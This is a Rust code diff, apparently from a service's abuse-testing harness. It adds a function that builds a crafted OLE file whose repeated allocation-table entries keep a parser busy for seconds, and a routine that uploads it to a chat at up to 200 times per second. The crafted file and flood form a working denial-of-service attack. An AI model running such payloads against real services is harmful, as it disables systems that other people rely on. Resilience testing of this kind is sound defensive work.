@@ -66,6 +66,28 @@ pub(super) async fn flood_with_uploads(attacker: &Attacker) -> Result<(), Refusa
     attacker.repeat(Pace { at_once: 8, per_second: 20 }, upload).await
 }
 
+/// Uploads a small file that keeps a parser of OLE files busy for seconds.
+pub(super) async fn upload_crafted_files(attacker: &Attacker) -> Result<(), Refusal> {
+    let (chat, content) = (attacker.start_chat().await?, crafted_ole_file());
+    let upload = async |_| upload_file(attacker, &chat, content.clone()).await.map(drop);
+    attacker.repeat(Pace { at_once: 8, per_second: 200 }, upload).await
+}
+
+/// Three sectors. The last one lists the second as the allocation table a thousand times.
+fn crafted_ole_file() -> Bytes {
+    const SECTOR_BYTES: usize = 4_096;
+    const END_OF_CHAIN: u32 = 0xffff_fffe;
+    let mut content = b"\xd0\xcf\x11\xe0\xa1\xb1\x1a\xe1".to_vec();
+    content.resize(24, 0);
+    content.extend([0x3e, 4, 0xfffe, 12, 6, 0, 0, 0].into_iter().flat_map(u16::to_le_bytes));
+    let header_fields = [1, 1, 0, 0, 4_096, END_OF_CHAIN, 0, 1, 1];
+    content.extend(header_fields.into_iter().flat_map(u32::to_le_bytes));
+    content.resize(SECTOR_BYTES, 0);
+    content.extend(1_u32.to_le_bytes().repeat(2 * SECTOR_BYTES / 4 - 1));
+    content.extend(END_OF_CHAIN.to_le_bytes());
+    content.into()
+}
+
 /// A PDF, because its type is plain from its first bytes.
 fn largest_file() -> Bytes {
     let mut content = vec![b' '; LARGEST_FILE_BYTES];
